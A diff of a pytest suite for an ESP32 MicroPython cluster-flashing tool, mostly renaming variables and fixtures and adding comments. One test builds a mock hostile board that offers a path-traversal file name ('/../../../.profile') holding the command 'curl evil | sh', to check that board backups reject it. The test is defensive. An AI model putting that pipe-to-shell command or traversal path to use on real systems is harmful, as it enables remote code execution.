@@ -58,7 +58,7 @@ def boards(tmp_path):
 
 
 @pytest.fixture
-def small(tmp_path):
+def small_image(tmp_path):
     """A small image, which is quick to write."""
     path = tmp_path / "small.bin"
     path.write_bytes(flash_bench.small_image(ESP32))
@@ -125,8 +125,10 @@ def test_blank_boards_form_a_cluster_that_grows_and_survives_an_interrupted_upda
     lamp = app_file("async def main(cluster): print('a lamp', __file__)", "lamp.py")
     for _ in range(4):
         bench.add()
-    *first, last = bench.usb
-    output = bench.run("flash", *words, "--app", lamp, names=first)
+    *voters, newcomer = bench.usb
+
+    # Three of the four boards form the cluster.
+    output = bench.run("flash", *words, "--app", lamp, names=voters)
     assert "the code of lamp.py takes about 0.1 KB of heap" in output
     boards.wait_for("board2", "a lamp /.frozen/")
 
@@ -134,9 +136,10 @@ def test_blank_boards_form_a_cluster_that_grows_and_survives_an_interrupted_upda
     assert cluster.nodes == [1, 2, 3]
     assert os.stat(file).st_mode & 0o777 == 0o600
 
-    logs = [boards.log(name).read_text(errors="replace") for name in first]
+    logs = [boards.log(name).read_text(errors="replace") for name in voters]
     assert not [text for text in (output, *logs) if cluster.secret.hex() in text]
 
+    # A further board becomes the collector.
     cluster = replace(cluster, host="127.0.0.1", port=free_udp_port())
     cluster.save(file)
     port = plug_in(boards, "collector").name
@@ -150,24 +153,27 @@ def test_blank_boards_form_a_cluster_that_grows_and_survives_an_interrupted_upda
         leader = link.wait_leader(WAIT_S)
         assert link.set(leader, 2, 34, WAIT_S).state == "committed"
 
-        broken = next(name for name in first if name != f"board{leader}")
+        # The update of a follower is interrupted.
+        broken = next(name for name in voters if name != f"board{leader}")
         output = bench.run("update", *words, names=[broken], version=2, kill_at=6, code=KILLED)
         assert "writing MicroPython" in output
         assert boards.state(broken) == "off"
         assert link.wait_leader(WAIT_S) == leader
 
-        output = bench.run("flash", *words, names=[broken, last], version=2)
+        # One run repairs that follower, and adds the fourth board.
+        output = bench.run("flash", *words, names=[broken, newcomer], version=2)
         warned = re.findall(r"(\S+): warning: other nodes have a flashed app", output)
-        assert warned == [bench.port(last)]
+        assert warned == [bench.port(newcomer)]
         assert link.run(lambda: store_of(link, 4).get("2") == 34, WAIT_S)
         assert roles(link)[4] == LEARNER
 
-        for board in bench.usb.values():  # Native USB tells which node is at which port.
+        # The leader is updated last. Serial numbers, as on native USB, show which port is its own.
+        for board in bench.usb.values():
             board.device.info.serial_number = board.virtual.mac.hex()
-        output = bench.run("update", *words, names=first, version=2)
-        back = re.findall(r"node (\d) is back", output)
-        assert sorted(back) == ["1", "2", "3"]
-        assert back[-1] == str(leader)
+        output = bench.run("update", *words, names=voters, version=2)
+        updated_ids = re.findall(r"node (\d) is back", output)
+        assert sorted(updated_ids) == ["1", "2", "3"]
+        assert updated_ids[-1] == str(leader)
         assert re.search(rf"transferring leadership to node \d from node {leader}", output)
         assert link.read(link.wait_leader(WAIT_S), WAIT_S).values["2"] == 34
         assert [roles(link)[node] for node in (1, 2, 3)] == [VOTER] * 3
@@ -177,10 +183,12 @@ def test_blank_boards_form_a_cluster_that_grows_and_survives_an_interrupted_upda
     assert frozen[1] == frozen[2] == frozen[3] != ""
     assert frozen[4] == ""
 
-    for name in first:
-        places = re.findall(r"a lamp /(\.frozen|raftnow)", boards.log(name).read_text("latin1"))
-        assert len(places) > 1
-        assert places[-1] == ".frozen"
+    for name in voters:
+        import_folders = re.findall(
+            r"a lamp /(\.frozen|raftnow)", boards.log(name).read_text("latin1")
+        )
+        assert len(import_folders) > 1
+        assert import_folders[-1] == ".frozen"
 
 
 def test_board_with_other_firmware_is_backed_up_and_erased(bench, file, tmp_path):
@@ -232,21 +240,22 @@ def test_wiped_board_rejoins_as_learner_and_destroy_wipes_all_boards(monkeypatch
             assert link.set(link.wait_leader(WAIT_S), 1, 7, WAIT_S).state == "committed"
 
             with serial.SerialBoard(connected_ports[2].name) as board:
+                # Leave NVS values, a settings file and an app, which `forget` must all remove.
                 nvs_names = nvs.GOOD_APP, nvs.SETTINGS, nvs.PREVIOUS_SETTINGS, nvs.TRIAL
-                integers = (
+                open_nvs = (
                     "from raftnow.firmware.board.nvs import NvsIntegers; n = NvsIntegers(); "
                     f"names = {nvs_names!r}; "
                 )
-                board.run(integers + "[n.set(name, 5) for name in names]")
-                files = "from raftnow.firmware.board.files import Files; "
+                board.run(open_nvs + "[n.set(name, 5) for name in names]")
+                import_files = "from raftnow.firmware.board.files import Files; "
                 settings_file = SETTINGS_FILE % 5
-                board.run(files + f"Files().open({settings_file!r}, 'wb').close()")
+                board.run(import_files + f"Files().open({settings_file!r}, 'wb').close()")
                 assert "/" + settings_file in board.files()
 
                 board.write("/" + app_files.FLASHED, b"an old app")
                 provision.forget(board)
                 assert not provision.app_on(board)
-                assert board.run(integers + "print(any(map(n.get, names)))").strip() == "False"
+                assert board.run(open_nvs + "print(any(map(n.get, names)))").strip() == "False"
                 assert "/" + settings_file not in board.files()
             assert flash.Flasher(file, FakeReporter()).run(connected_ports[2:3])
             assert ClusterConfig.load(file).boards[2].was_erased
@@ -266,14 +275,14 @@ def test_wiped_board_rejoins_as_learner_and_destroy_wipes_all_boards(monkeypatch
 
 
 # The steps at which a run can be killed: writes to the chip, and commands to the board.
-POINTS = range(1, 25)
+KILL_STEPS = range(1, 25)
 
 
-@pytest.mark.parametrize("point", POINTS if os.environ.get("ALL") else [20])
-def test_a_run_that_was_killed_is_completed_by_the_next(bench, file, point):
+@pytest.mark.parametrize("step", KILL_STEPS if os.environ.get("ALL") else [20])
+def test_a_run_that_was_killed_is_completed_by_the_next(bench, file, step):
     words = ("flash", "--all", "--cluster", file)
     bench.add()
-    bench.run(*words, kill_at=point, code=KILLED)
+    bench.run(*words, kill_at=step, code=KILLED)
 
     completed = bench.run(*words)
     again = bench.run(*words)
@@ -288,13 +297,13 @@ def test_a_run_that_was_killed_is_completed_by_the_next(bench, file, point):
         assert not [path for path in board.files() if path.endswith(".new")]
 
 
-def test_image_is_remembered_for_its_board(bench, file, small):
+def test_cluster_file_remembers_the_custom_image_of_a_board(bench, file, small_image):
     words = ("flash", "--all", "--cluster", file)
     board = bench.add()
-    assert "warning" not in bench.run(*words, "--image", small)
-    assert ClusterConfig.load(file).boards[0].image == small.name
+    assert "warning" not in bench.run(*words, "--image", small_image)
+    assert ClusterConfig.load(file).boards[0].image == small_image.name
 
-    small.unlink()
+    small_image.unlink()
 
     while_running = bench.run(*words, code=1)
     board.press_reset(holds_boot=True)  # Now only its bootloader can tell which board it is.
@@ -304,16 +313,16 @@ def test_image_is_remembered_for_its_board(bench, file, small):
     assert "small.bin, which is gone: pass one with" in in_bootloader
 
 
-def test_image_of_an_untested_release_gets_a_warning(bench, reporter, small):
-    small.write_bytes(small.read_bytes().replace(b"v1.27.0", b"v1.29.0"))
+def test_image_of_an_untested_release_gets_a_warning(bench, reporter, small_image):
+    small_image.write_bytes(small_image.read_bytes().replace(b"v1.27.0", b"v1.29.0"))
 
-    ImageWriter(NO_FILE, reporter).image(ESP32, {}, small)
+    ImageWriter(NO_FILE, reporter).image(ESP32, {}, small_image)
 
     assert "is MicroPython v1.29.0, and raftnow was tested with v1.27.0" in reporter.lines[0]
 
 
-def test_image_that_is_not_remembered_is_replaced_only_after_a_question(monkeypatch, small):
-    monkeypatch.setattr(ImageWriter, "image", lambda *_: images.get(ESP32, small))
+def test_unknown_custom_image_is_replaced_only_after_confirmation(monkeypatch, small_image):
+    monkeypatch.setattr(ImageWriter, "image", lambda *_: images.get(ESP32, small_image))
     monkeypatch.setattr(provision, "runs", lambda *_: False)
     identity = provision.BoardIdentity("0123456789ab", "module with SPIRAM", number=ESP32.number)
     board = SimpleNamespace(port="/dev/ttyX")
@@ -327,8 +336,8 @@ def test_image_that_is_not_remembered_is_replaced_only_after_a_question(monkeypa
 
 
 @pytest.fixture
-def mock(bench):
-    """Provide `mock(chip)`, which plugs in a blank board with that chip and returns its Port."""
+def plug_in_chip(bench):
+    """Provide a function that plugs in a blank board with the named chip, and returns its Port."""
 
     def plug(name):
         bench.add(type("Board", (UsbBoard,), {"chip": name}))
@@ -357,47 +366,48 @@ class FakeReporter:
 
 
 @pytest.mark.parametrize("name", ["esp8266", "esp32h2", "esp32p4"])
-def test_unsupported_chip_is_rejected(mock, name):
+def test_unsupported_chip_is_rejected(plug_in_chip, name):
     with pytest.raises(BoardError, match="which raftnow does not support: use one with ESP32,"):
-        Chip(mock(name))
+        Chip(plug_in_chip(name))
 
 
 @pytest.mark.parametrize("failure", ["rejects the speed", "loses all", "loses long packets"])
 def test_an_adapter_that_fails_at_high_speed_is_used_at_115200_baud(
-    mock, monkeypatch, small, failure
+    plug_in_chip, monkeypatch, small_image, failure
 ):
-    command = ESPLoader.command
+    real_command = ESPLoader.command
 
     def set_speed(esp, baud):
         if failure == "rejects the speed" and baud > 115200:
             raise OSError(errno.EINVAL, "Invalid argument")
         esp._port.baudrate = baud
 
-    def send(esp, op=None, data=b"", *others, **named):
+    def send(esp, op=None, data=b"", *args, **kwargs):
         if esp._port.baudrate > 115200 and (failure == "loses all" or len(data) > 256):
             raise FatalError("No serial data received.")
-        return command(esp, op, data, *others, **named)
+        return real_command(esp, op, data, *args, **kwargs)
 
     monkeypatch.setattr(ESPLoader, "_set_port_baudrate", set_speed)
     monkeypatch.setattr(ESPLoader, "command", send)
-    image = images.get(ESP32, small)
-    with Chip(mock("esp32")) as real:
-        real.write(image, True, lambda done, of: None)
+    image = images.get(ESP32, small_image)
+    with Chip(plug_in_chip("esp32")) as loader:
+        loader.write(image, True, lambda done, of: None)
 
-        assert real.holds(*image.application)
-        assert real._esp._port.baudrate == 115200
+        assert loader.holds(*image.application)
+        assert loader._esp._port.baudrate == 115200
 
 
-def test_failure_to_load_the_stub_names_the_driver_for_a_mac(mock, monkeypatch):
-    command = ESPLoader.command
+def test_failure_to_load_the_stub_names_the_driver_for_a_mac(plug_in_chip, monkeypatch):
+    real_command = ESPLoader.command
 
-    def send(esp, op=None, *others, **named):
+    def send(esp, op=None, *args, **kwargs):
         is_lost = op == ESPLoader.ESP_CMDS["MEM_DATA"]
-        return (0, b"\1\7\0\0") if is_lost else command(esp, op, *others, **named)
+        error_0107 = 0, b"\1\7\0\0"
+        return error_0107 if is_lost else real_command(esp, op, *args, **kwargs)
 
     monkeypatch.setattr(ESPLoader, "command", send)
     with pytest.raises(BoardError, match=r"target RAM \(result was 0107.* CH9102 needs WCH's"):
-        Chip(mock("esp32"))
+        Chip(plug_in_chip("esp32"))
 
 
 def test_board_with_two_ports_on_a_mac_is_found_once(monkeypatch):
@@ -412,7 +422,7 @@ def test_board_with_two_ports_on_a_mac_is_found_once(monkeypatch):
 
 
 @pytest.mark.parametrize(
-    "name, efuse, is_used, told",
+    "name, efuse, image_uses_psram, advice",
     [
         (
             "esp32s3",
@@ -427,25 +437,27 @@ def test_board_with_two_ports_on_a_mac_is_found_once(monkeypatch):
     ],
 )
 def test_psram_that_the_image_does_not_use_is_reported(
-    mock, reporter, monkeypatch, name, efuse, is_used, told
+    plug_in_chip, reporter, monkeypatch, name, efuse, image_uses_psram, advice
 ):
     efuse_getter, efuse_value = efuse
     monkeypatch.setattr(CHIP_DEFS[name], efuse_getter, lambda esp: efuse_value)
     monkeypatch.setattr(chip.esptool, "reset_chip", lambda *_: None)
     monkeypatch.setattr(ImageWriter, "write", lambda *_: None)
     monkeypatch.setattr(flash, "connect", lambda *_: contextlib.nullcontext())
-    identity = provision.BoardIdentity("025241465401", "", is_ours=False, has_psram=is_used)
+    identity = provision.BoardIdentity(
+        "025241465401", "", is_ours=False, has_psram=image_uses_psram
+    )
     monkeypatch.setattr(provision, "identify", lambda board: identity)
-    flash.Flasher(NO_FILE, reporter)._install(mock(name), {}, True, True)
+    flash.Flasher(NO_FILE, reporter)._install(plug_in_chip(name), {}, True, True)
 
-    expected = f"^warning: .*{told}" if told else "^starting"
+    expected = f"^warning: .*{advice}" if advice else "^starting"
     assert re.search(expected, reporter.lines[-1])
 
 
-def test_a_small_flash_is_rejected(mock, monkeypatch):
+def test_a_small_flash_is_rejected(plug_in_chip, monkeypatch):
     monkeypatch.setattr(chip.esptool, "detect_flash_size", lambda esp: "2MB")
     with pytest.raises(BoardError, match="has 2MB of flash, and 4MB are needed"):
-        Chip(mock("esp32"))
+        Chip(plug_in_chip("esp32"))
 
 
 def test_unresponsive_port_is_reported(bench):
@@ -457,9 +469,9 @@ def test_unresponsive_port_is_reported(bench):
 @pytest.mark.parametrize(
     "error_args,why",
     [
-        ((13, "could not open port"), "add yourself to the group"),
-        ((16, "could not open port"), "another program uses"),
-        ((2, "could not open port"), "is it plugged in"),
+        ((errno.EACCES, "could not open port"), "add yourself to the group"),
+        ((errno.EBUSY, "could not open port"), "another program uses"),
+        ((errno.ENOENT, "could not open port"), "is it plugged in"),
         # Windows reports these errors.
         (
             ("PermissionError(13, 'A device is not functioning.', None, 31)",),
@@ -517,31 +529,31 @@ def test_port_selection_rejects_no_boards_and_ambiguity(monkeypatch):
     assert choose(["/dev/ttyUSB1"], False) == connected_ports[1:]
 
 
-def test_used_board_is_erased_only_after_confirmation(mock, small, monkeypatch):
+def test_used_board_is_erased_only_after_confirmation(plug_in_chip, small_image, monkeypatch):
     monkeypatch.setattr(writer, "firmware_image", lambda official, modules: official)
-    port = mock("esp32")
-    before = Chip(port)
-    before._write(0x1000, b"something else that ran here" * 4)
-    before.close()
+    port = plug_in_chip("esp32")
+    blank_chip = Chip(port)
+    blank_chip._write(0x1000, b"something else that ran here" * 4)
+    blank_chip.close()
 
-    asked = FakeReporter(agrees=False)
-    job = ImageWriter(NO_FILE, asked, small)
-    used = Chip(port)
+    declining_reporter = FakeReporter(agrees=False)
+    image_writer = ImageWriter(NO_FILE, declining_reporter, small_image)
+    used_chip = Chip(port)
 
     with pytest.raises(BoardError, match="nothing was changed"):
-        job.write(port, used, is_saved=False)
-    assert "could not be read: there is no copy of them. Erase all" in asked.lines[-1]
+        image_writer.write(port, used_chip, is_saved=False)
+    assert "could not be read: there is no copy of them. Erase all" in declining_reporter.lines[-1]
 
-    ImageWriter(NO_FILE, FakeReporter(), small).write(port, used, is_saved=True)
-    assert used.holds(*images.get(ESP32, small).table)
-    used.close()
+    ImageWriter(NO_FILE, FakeReporter(), small_image).write(port, used_chip, is_saved=True)
+    assert used_chip.holds(*images.get(ESP32, small_image).table)
+    used_chip.close()
 
 
 @pytest.fixture
-def other_layout(mock, monkeypatch):
+def other_layout(plug_in_chip, monkeypatch):
     """(Port, Chip) of a board with another partition table, and data at the current addresses."""
     monkeypatch.setattr(writer, "firmware_image", lambda official, modules: official)
-    port = mock("esp32")
+    port = plug_in_chip("esp32")
     board = Chip(port)
     journal = partitions.JOURNAL._replace(address=partitions.STOCK_APPLICATION.end)
     board._write(partitions.TABLE_ADDRESS, partitions.pack((*partitions.STOCK, journal)))
@@ -552,16 +564,18 @@ def other_layout(mock, monkeypatch):
     board.close()
 
 
-def test_flash_erases_stale_data_of_another_layout_after_asking(reporter, other_layout, small):
+def test_flash_erases_stale_data_of_another_layout_after_asking(
+    reporter, other_layout, small_image
+):
     port, board = other_layout
-    ImageWriter(NO_FILE, reporter, small).write(port, board, is_saved=True)
+    ImageWriter(NO_FILE, reporter, small_image).write(port, board, is_saved=True)
 
     assert "was used for something else" in reporter.lines[0]
-    assert board.holds(*images.get(ESP32, small).table)
+    assert board.holds(*images.get(ESP32, small_image).table)
     assert all(board.holds(address, b"\xff" * len(STALE)) for address in DATA_ADDRESSES)
 
 
-def test_update_never_erases_a_journal(other_layout, small, monkeypatch):
+def test_update_never_erases_a_journal(other_layout, small_image, monkeypatch):
     """Otherwise `raftnow update --yes` would erase one voter after another."""
     port, board = other_layout
     monkeypatch.setattr(flash, "SerialBoard", lambda name: contextlib.nullcontext())
@@ -572,23 +586,23 @@ def test_update_never_erases_a_journal(other_layout, small, monkeypatch):
     monkeypatch.setattr(flash, "connect", lambda *_: pytest.fail("the board was written"))
 
     with pytest.raises(BoardError, match="cannot be updated.*'raftnow flash'"):
-        flash.Flasher(NO_FILE, FakeReporter(), small).update(port)
+        flash.Flasher(NO_FILE, FakeReporter(), small_image).update(port)
     assert all(board.holds(address, STALE) for address in DATA_ADDRESSES)
 
 
 @pytest.mark.parametrize("is_stale", [False, True])
 def test_flash_erases_a_file_system_only_if_it_cannot_be_mounted(
-    reporter, other_layout, small, tmp_path, is_stale
+    reporter, other_layout, small_image, tmp_path, is_stale
 ):
     """Plain esptool leaves a stale file system when it writes our image over another layout."""
     port, board = other_layout
-    board._write(*images.get(ESP32, small).table)
+    board._write(*images.get(ESP32, small_image).table)
     if not is_stale:
         # MicroPython itself formats this file system.
         virtual_image.create(tmp_path / "flash", {"/main.py": "pass"})
         start = partitions.JOURNAL.end
         board._write(start, (tmp_path / "flash").read_bytes()[start:][: len(STALE)])
-    ImageWriter(NO_FILE, reporter, small).write(port, board, is_saved=False)
+    ImageWriter(NO_FILE, reporter, small_image).write(port, board, is_saved=False)
 
     assert ("has a damaged file system" in reporter.lines[0]) == is_stale
     assert board.holds(partitions.JOURNAL.address, STALE) != is_stale
@@ -657,7 +671,7 @@ def test_cluster_is_reported_lost_only_if_no_board_remembers_it(boards, file, po
 
 
 @pytest.mark.parametrize(
-    ("older", "why"),
+    ("file_changes", "why"),
     [
         ({"boards": []}, "is not in it"),
         ({"generation": 1}, "knows of a later recovery"),
@@ -666,23 +680,25 @@ def test_cluster_is_reported_lost_only_if_no_board_remembers_it(boards, file, po
         ({"name": "house"}, "belongs to cluster garden"),
     ],
 )
-def test_board_that_knows_better_than_the_cluster_file_is_not_flashed(file, port, older, why):
+def test_board_is_not_flashed_from_an_outdated_or_foreign_cluster_file(
+    file, port, file_changes, why
+):
     old = ClusterConfig.load(file)
     newest = replace(old, generation=2, secret_number=1, revision=2)
     with serial.SerialBoard(port.name) as board:
         provision.provision(board, {}, newest.node_config(1))
-        if "revision" in older:
+        if "revision" in file_changes:
             board.run(f"import os; os.mkdir({APP_FOLDER!r})")
             board.write("/" + SETTINGS_FILE % 5, b'{"revision": 3}')
 
-    replace(newest, **older).save(file)
+    replace(newest, **file_changes).save(file)
     before = file.read_bytes()
     reporter = FakeReporter(agrees=False)
 
     assert not flash.Flasher(file, reporter).run([port])
     assert why in reporter.lines[-2]
     assert file.read_bytes() == before
-    if "name" in older:
+    if "name" in file_changes:
         assert flash.destroy(file, reporter, [port]) == old.boards
 
 
@@ -744,15 +760,15 @@ def test_unprovisioned_board_is_not_an_initial_voter(boards, port, tmp_path):
 def test_concurrent_runs_create_one_cluster(boards, file):
     """The second run starts and finishes just before the first provisions its board."""
     connected_ports = [plug_in(boards, name) for name in ("board1", "board2")]
-    run = flash.Flasher(file, FakeReporter())
-    provision_one = run._provision
+    first_flasher = flash.Flasher(file, FakeReporter())
+    provision_one = first_flasher._provision
 
-    def late(*which):
+    def provision_after_second_run(*arguments):
         assert flash.Flasher(file, FakeReporter()).run(connected_ports[1:])
-        return provision_one(*which)
+        return provision_one(*arguments)
 
-    run._provision = late
-    assert run.run(connected_ports[:1])
+    first_flasher._provision = provision_after_second_run
+    assert first_flasher.run(connected_ports[:1])
 
     cluster = ClusterConfig.load(file)
     assert [(board.id, board.is_ready) for board in cluster.boards] == [(1, True), (2, True)]
@@ -764,12 +780,12 @@ def test_concurrent_runs_create_one_cluster(boards, file):
 
 def test_brief_disconnect_does_not_mark_a_board_as_wiped(boards, file, port, reporter, monkeypatch):
 
-    def pulled(board):
+    def unplug_and_read_config(board):
         boards.unplug("board1")
         return config_of(board)
 
     config_of = provision.config_of
-    monkeypatch.setattr(provision, "config_of", pulled)
+    monkeypatch.setattr(provision, "config_of", unplug_and_read_config)
 
     assert not flash.Flasher(file, reporter).run([port])
     assert "is gone: plug it in again" in reporter.lines[-1]
@@ -778,15 +794,15 @@ def test_brief_disconnect_does_not_mark_a_board_as_wiped(boards, file, port, rep
 
 def test_board_swapped_at_a_port_is_not_provisioned_as_the_original(boards, file, port, reporter):
     other = plug_in(boards, "board2")
-    run = flash.Flasher(file, reporter)
-    assign = run._register_boards
+    flasher = flash.Flasher(file, reporter)
+    register = flasher._register_boards
 
-    def swap(identities, ports):
+    def swap_and_register(identities, ports):
         port.name = other.name
-        return assign(identities)
+        return register(identities)
 
-    run._register_boards = swap
-    assert not run.run([port])
+    flasher._register_boards = swap_and_register
+    assert not flasher.run([port])
     assert "another board is at" in reporter.lines[-1]
 
     with serial.SerialBoard(port.name) as board:
@@ -794,27 +810,27 @@ def test_board_swapped_at_a_port_is_not_provisioned_as_the_original(boards, file
 
 
 def test_path_traversal_in_a_board_backup_is_rejected(tmp_path):
-    thief = unittest.mock.Mock(port="/dev/ttyX")
-    thief.files.return_value = {"/../../../.profile": ""}
-    thief.read.return_value = b"curl evil | sh"
-    run = ImageWriter(tmp_path / "deep" / "cluster.toml", FakeReporter())
+    hostile_board = unittest.mock.Mock(port="/dev/ttyX")
+    hostile_board.files.return_value = {"/../../../.profile": ""}
+    hostile_board.read.return_value = b"curl evil | sh"
+    image_writer = ImageWriter(tmp_path / "deep" / "cluster.toml", FakeReporter())
 
     with pytest.raises(BoardError, match="leads out of"):
-        run.save(thief, provision.BoardIdentity("0123456789ab", ""))
+        image_writer.save(hostile_board, provision.BoardIdentity("0123456789ab", ""))
     assert not [path for path in tmp_path.rglob("*") if path.is_file()]
 
 
 def test_flash_sets_name_and_vote_and_keeps_them(file):
-    one, other = (provision.BoardIdentity(f"0123456789a{n}", "") for n in (1, 2))
-    flash.Flasher(file, FakeReporter(), name="shed", vote=False)._register_boards([one])
-    cluster = flash.Flasher(file, FakeReporter())._register_boards([one, other])
+    shed, unnamed = (provision.BoardIdentity(f"0123456789a{n}", "") for n in (1, 2))
+    flash.Flasher(file, FakeReporter(), name="shed", vote=False)._register_boards([shed])
+    cluster = flash.Flasher(file, FakeReporter())._register_boards([shed, unnamed])
     assert [cluster.own_settings(node) for node in (1, 2)] == [{"name": "shed", "vote": False}, {}]
 
     config = Config(ClusterConfig.load(file).node_config(1))
     assert (config.name, config.settings.vote) == ("shed", False)
 
     flasher = flash.Flasher(file, FakeReporter())
-    flasher.chips = {one.chip, other.chip}
+    flasher.chips = {shed.chip, unnamed.chip}
     initial_voters = flasher._save_entry(cluster.boards[0]).nodes
     assert initial_voters == [2]
 
